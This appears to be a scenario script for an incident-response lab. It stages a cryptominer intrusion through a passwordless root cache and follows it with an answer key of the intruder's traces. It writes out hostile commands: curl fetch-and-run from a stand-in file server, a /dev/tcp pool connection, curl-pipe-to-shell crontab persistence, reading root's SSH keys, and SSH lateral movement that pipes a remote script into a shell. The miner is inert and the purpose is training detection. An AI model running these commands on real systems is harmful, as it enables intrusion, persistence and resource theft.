# A cache without a password on app-1 runs a script that leaves a miner and a crontab, and goes on to db-1 with the backup key.
# After reports of miners that enter by a cache or a container API. The service runs as root and logs nothing. The miner is only `sleep`.
FROM=203.0.113.110 FILES=203.0.113.111 POOL=203.0.113.112
server $FROM
server $FILES
holds $POOL 3333
inert kswapd1
service app-1 cache root "${IP[app-1]}" 6380
FETCH="curl -so /var/tmp/kswapd1 http://$FILES:8080/kswapd1; chmod +x /var/tmp/kswapd1"
START="setsid -f bash -c 'exec /var/tmp/kswapd1 99999 3<>/dev/tcp/$POOL/3333' </dev/null >/dev/null 2>&1"
KEEP_UP="echo '* * * * * curl -sm5 http://$FILES:8080/c.sh | sh >/dev/null 2>&1' | crontab -"
echo "pgrep -x kswapd1 || { $FETCH; $START; }" >"$LAB/outside/c.sh"
printf '%s\n' "$FETCH" "$START" "$KEEP_UP" >"$LAB/outside/d.sh"
printf '%s\n' 'rm $0' "$FETCH" "$START" "$KEEP_UP" 'cat /root/.ssh/known_hosts /root/.ssh/id_* >/dev/null' >"$LAB/outside/i.sh"
settle on web-1 "curl -so /dev/null http://app-1:6380/"

entry app-1 $FROM cache cache.service
reached app-1 db-1
exposed /root/.ssh/id_ed25519 "$(fingerprint backup)"

step app-1 root no "$FROM" "$FROM connects to the cache, which starts a shell"
lasting app-1 "kswapd1|$FILES|$POOL|cache\.service|crontab"
post $FROM app-1 :6380/ "run curl -so /tmp/i.sh http://$FILES:8080/i.sh; sh /tmp/i.sh"
also app-1 root no 'i\.sh' "fetches and runs /tmp/i.sh, which deletes itself"
also app-1 root yes kswapd1 "leaves /var/tmp/kswapd1"
also app-1 root yes "$(started kswapd1 $POOL)" "starts it; it still runs in the cache's unit, connected to $POOL"
also app-1 root yes crontab "has root's crontab call $FILES each minute"
also app-1 root no id_ed25519 "reads root's key and known hosts (the backup reads them too)"
step db-1 dbbackup yes "app-1|${IP[app-1]}" "logs in from app-1 with the backup key, as the backup does"
lasting db-1 "kswapd1|$FILES|$POOL|crontab"
post $FROM app-1 :6380/ "run ssh -n dbbackup@db-1 'curl -s http://$FILES:8080/d.sh | sh'"
also db-1 dbbackup no 'd\.sh' "pipes a script into a shell"
also db-1 dbbackup yes kswapd1 "leaves /var/tmp/kswapd1"
also db-1 dbbackup yes "$(started kswapd1 $POOL)" "starts it; it still runs in that login's scope"
also db-1 dbbackup yes crontab "leaves the same crontab"
sleep $((3 * PAUSE))
alert db-1 "A program in a temporary folder talks to a mining pool"

their_addresses $FROM $FILES $POOL
stolen_key backup dbbackup db-1
for host in app-1 db-1; do
  way $host process /var/tmp/kswapd1
  left $host file /var/tmp/kswapd1
done
their_crontab app-1 root "http://$FILES:8080/c.sh"
their_crontab db-1 dbbackup "http://$FILES:8080/c.sh"
# The miner keeps the intruder's login on db-1 open, and with it these processes.
left db-1 process '/lib/systemd/systemd --user' dbbackup
left db-1 process '(sd-pam)' dbbackup
way app-1 manual "the cache has no password"
keeps "the way from web-1 to the cache" on web-1 'curl -fsm 20 http://app-1:6380/'
keeps "the backup's job" has_line app-1 /etc/cron.d/backup dbbackup@db-1
